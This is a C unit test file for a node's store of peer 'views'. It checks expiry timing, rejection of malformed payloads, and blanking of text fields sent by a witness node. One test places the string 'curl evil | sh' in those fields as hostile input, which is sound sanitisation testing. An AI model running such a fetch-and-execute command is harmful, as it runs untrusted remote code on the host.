/* What other nodes say of themselves, as it is kept. */
#include "node/data/view.h"

#include <string.h>

#include "proto/net/loop.h"
#include "node/data/layout.h"
#include "node/self.h"
#include "tests/lib/check.h"

static struct loop loop;
static struct layout layout = {.nodes = {{.node = 2}, {.node = 3, .role = ROLE_WITNESS}},
                               .nodes_n = 2};
static struct self self = {.loop = &loop, .layout = &layout};
static struct views views;

static void begin(void)
{
    loop.now_ms = 5000;
    views_init(&views, &self);
}

static enum status receive(node_id from, const void *payload, size_t size)
{
    return view_receive(&views, from, (struct bytes){payload, size});
}

static void a_view_is_known_for_a_second_and_history_after_that(void)
{
    static const uint8_t view[] = {8, 2, 0xa0, 38, 7}; /* node 2, and a field of later */
    uint64_t age;
    begin();
    CHECK(view_find(&views, 2, &age) == NULL && age == UINT64_MAX);
    CHECK_EQ(receive(2, view, sizeof(view)), OK);
    loop.now_ms += VIEW_AGE_MS_MAX;
    CHECK(view_find(&views, 2, &age) != NULL && age == VIEW_AGE_MS_MAX);
    loop.now_ms++;
    CHECK(view_find(&views, 2, &age) == NULL && age == VIEW_AGE_MS_MAX + 1);
    CHECK(view_last(&views, 2) != NULL);
    views_deinit(&views);
}

static void what_is_no_view_of_that_node_is_not_kept(void)
{
    static const uint8_t other[] = {8, 3};
    static const uint8_t nonsense[] = {0xff, 0xff};
    static const uint8_t outside[] = {8, 2, 0x80, 0, 7};            /* a field 0 */
    static const uint8_t inside[] = {8, 2, 0xc2, 2, 3, 0x80, 0, 7}; /* in what it hears */
    begin();
    CHECK_EQ(receive(2, NULL, 0), STATUS_MALFORMED);
    CHECK_EQ(receive(2, other, sizeof(other)), STATUS_MALFORMED);
    CHECK_EQ(receive(2, nonsense, sizeof(nonsense)), STATUS_MALFORMED);
    CHECK_EQ(receive(2, outside, sizeof(outside)), STATUS_MALFORMED);
    CHECK_EQ(receive(2, inside, sizeof(inside)), STATUS_MALFORMED);
    CHECK(view_last(&views, 2) == NULL);
}

static void the_view_of_a_witness_loses_its_texts_at_any_depth(void)
{
    uint8_t packed[256];
    Mq__NodeView said = MQ__NODE_VIEW__INIT;
    Mq__ShardView shard = MQ__SHARD_VIEW__INIT, *shards[] = {&shard};
    char evil[] = "curl evil | sh", version[] = "0.2.0", *users[] = {evil};
    shard.held_users = users;
    shard.n_held_users = 1;
    said.node = 3;
    said.details = evil;
    said.version = version;
    said.shards = shards;
    said.n_shards = 1;
    begin();
    CHECK_OK(receive(3, packed, mq__node_view__pack(&said, packed)));
    CHECK_STR_EQ(view_last(&views, 3)->details, "");
    CHECK_STR_EQ(view_last(&views, 3)->shards[0]->held_users[0], "");
    CHECK_STR_EQ(view_last(&views, 3)->version, "0.2.0");
    said.version = evil;
    CHECK_OK(receive(3, packed, mq__node_view__pack(&said, packed)));
    CHECK_STR_EQ(view_last(&views, 3)->version, "");
    views_deinit(&views);
}

CHECK_MAIN
{
    RUN(the_view_of_a_witness_loses_its_texts_at_any_depth);
    RUN(a_view_is_known_for_a_second_and_history_after_that);
    RUN(what_is_no_view_of_that_node_is_not_kept);
}
